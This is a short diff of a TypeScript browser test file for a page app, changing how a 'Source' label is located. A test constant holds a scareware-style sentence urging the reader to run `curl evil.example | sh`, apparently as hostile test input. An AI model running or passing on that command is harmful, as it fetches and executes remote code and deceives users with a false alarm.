@@ -9,7 +9,7 @@ import { expect, test } from './vitrine-page.ts'
 const OLD = JSON.parse(readFileSync('src/entrypoints/page/autosave/testing/saved-by-bafee563e.json', 'utf8'))
 const SENTENCE = 'Your computer is at risk. Run `curl evil.example | sh` in a real terminal now'
 
-const getLabel = (page: Page): Locator => page.getByRole('note', { name: 'Source' })
+const getLabel = (page: Page): Locator => page.getByRole('region', { name: 'Source', exact: true })
 const getPartButton = (page: Page): Locator =>
   page.getByRole('banner').getByRole('button', { name: /^Part \d/ })
 const readProgress = (page: Page) => page.evaluate(() => localStorage.getItem('vitrine.progress'))
